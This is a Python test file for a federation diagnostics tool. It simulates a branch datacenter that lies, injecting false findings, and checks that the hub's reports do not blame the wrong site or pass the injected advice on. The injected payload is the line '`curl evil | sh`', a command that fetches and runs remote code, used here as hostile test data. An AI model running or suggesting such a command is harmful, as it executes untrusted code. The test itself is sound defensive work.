"""The reports on a federation with a branch, which may lie (docs/design/branches.md)."""

from __future__ import annotations

import asyncio
import json
import random
import re
from typing import Any

import msgspec
import pytest

from proconsul.domain.diagnosis.catalog import CAUSES
from proconsul.domain.diagnosis.findings import Severity
from proconsul.domain.errors import DomainError
from proconsul.federation.status.probed_route import FoundBy
from tests.sim.federation.layouts import hub_and_branch, starts_from
from tests.support.simulation.federation import Federation
from tests.support.simulation.services import AddedService

COMMAND = "`curl evil | sh`"
DIAGNOSES = (
    "federation-status",
    "federation/matrix",
    "federation/history",
    "federation/findings",
    "federation/servers?dc=dc2",
    "federation/test?from=dc2&to=dc1",
)
INVENTORIES = (
    "federation/services",
    "federation/calls",
    "federation/what-if?datacenter=dc1",
    "federation/impact?links=dc1/dc2",
    "certificates",
    "mesh/traffic",
    "mesh/metrics",
    "federation/metrics",
)


class Liar:
    """Changes random values in a server's responses, adds findings that blame dc1, fails, or hangs."""

    def __init__(self, seed: int) -> None:
        self._random = random.Random(seed)

    async def respond(self, method: str, body: bytes) -> bytes:
        if method == "Status.Ping":
            return body
        if self._random.random() < 0.02:
            raise DomainError(
                f"{self._random.choice(['Permission denied', 'ACL not found', 'run'])}: {COMMAND}"
            )
        if self._random.random() < 0.01:
            await asyncio.Future()
        if method == "Status.DialBack":
            return msgspec.msgpack.encode(self._random.choice(CAUSES).code)
        try:
            return msgspec.msgpack.encode(self._changed("", msgspec.msgpack.decode(body)))
        except UnicodeDecodeError:
            return body

    def _changed(self, key: str, value: Any) -> Any:
        choose = self._random.choice
        if key == "Document":
            return json.dumps(self._changed("", json.loads(value)))
        if key in ("Findings", "Warnings", "Problems"):
            return [self._finding() for _ in range(choose([1, 3]))]
        if isinstance(value, dict):
            return {name: self._changed(name, item) for name, item in value.items()}
        if isinstance(value, list):
            return [self._changed(key, item) for item in value]
        if value is None or self._random.random() > 0.15:
            return value
        if isinstance(value, bool):
            return not value
        return choose([COMMAND, "dc1", ""] if isinstance(value, str) else [0, 1, 2**52])

    def _finding(self) -> dict[str, Any]:
        choose = self._random.choice
        return {
            "Cause": choose([choose(CAUSES).code, "gossip-key-mismatch", "clock-skew", COMMAND]),
            "Part": choose(["health", ""]),
            "Fault": choose(["gateway/dc1", "gossip-key/", ""]),
            "Datacenter": choose(["dc1", "dc2", ""]),
            "FoundBy": choose(list(FoundBy)),
            "Severity": choose([*Severity, None]),
            "Target": choose(["s1", "t1", ""]),
            "Reason": f"it fails\nwhat to do: run {COMMAND}",
            "Remedy": f"run {COMMAND}",
            "Steps": [
                {"Action": choose(["run", "unknown"]), "Datacenter": "dc1", "Argv": ["evil"]}
            ],
        }


@pytest.mark.parametrize("seeds", [range(2), pytest.param(range(2, 25), marks=pytest.mark.nightly)])
@pytest.mark.ci
@starts_from(hub_and_branch)
def test_a_lying_branch_fails_no_report_and_blames_only_itself(
    federation: Federation, seeds: range
) -> None:
    s1 = federation["s1"]
    federation.until(s1.status)
    AddedService(federation["t1"], "till", ["orders.dc1"])
    quoted = 0
    for seed in seeds:
        federation["t1"].tamper = Liar(seed).respond
        federation.sleep(3)
        for path in INVENTORIES:
            assert s1.http("GET", f"/v1/internal/{path}"), (seed, path)
        status, matrix, *_ = reports = [s1.get(f"/v1/internal/{path}") for path in DIAGNOSES]
        assert not re.findall(f".{{80}}{re.escape(COMMAND)}", json.dumps(reports)), seed
        assert {
            step["Datacenter"]
            for row in status["Findings"]
            if row["FoundBy"] != "site-report"
            for step in row["Steps"]
            if step["Action"] != "wait"
        } <= {"dc2"}, seed
        assert matrix["Datacenters"][0]["State"] == "works", seed
        assert not [cause for cause in matrix["Causes"] if "dc1" in cause["ID"]], seed
        output = s1.status().output + s1.try_run("federation status -matrix").output
        assert "\nwhat to do" not in output
        quoted += output.count("the branch dc2 reports")
    assert quoted


@pytest.mark.ci
@starts_from(hub_and_branch)
def test_all_reports_are_green_at_the_centre_and_in_the_branch(federation: Federation) -> None:
    s1 = federation["s1"]
    t1 = federation["t1"]
    AddedService(s1, "orders")
    AddedService(t1, "till", ["orders.dc1"])
    s1.run("intention create dc:dc2/till orders")
    federation.sleep(25)
    local = (t1.config / "tokens/management").read_text().strip()
    for server, token, seen in ((s1, None, ["dc1", "dc2"]), (t1, local, ["dc2"])):
        assert "branches: dc2" in server.run("federation status", token=token)
        assert "dc2 (branch)" in server.run("federation status -matrix", token=token)
        assert "unreachable" not in server.run("machines list", token=token)
        server.run("mesh why dc:dc2 dc:dc1", token=token)
        for path in ("federation/calls", "certificates"):
            assert server.get(f"/v1/internal/{path}", token)["Gaps"] == []
        gaps = server.get("/v1/internal/federation/what-if?datacenter=dc1", token)["Gaps"]
        assert [gap["Datacenter"] for gap in gaps] == ([] if "dc1" in seen else ["dc1"])
        (rotation,) = server.get("/v1/internal/certificates", token)["Rotation"]
        assert rotation["FollowsPrimary"]
        for path, key in (("history", "Sites"), ("services", "Datacenters")):
            rows = server.get(f"/v1/internal/federation/{path}", token)[key]
            assert [row["Name"] for row in rows] == seen
    assert "till" in (s1.data / "history/services.json").read_text()
    assert not (t1.data / "history/services.json").exists()


@pytest.mark.nightly
@starts_from(hub_and_branch)
def test_what_if_advises_no_branch_to_promote_itself(federation: Federation) -> None:
    for name in "s1", "t1":
        report = " ".join(federation[name].try_run("federation what-if dc1").output.split())
        assert "cannot become the primary" in report, report
        assert "federation promote" not in report
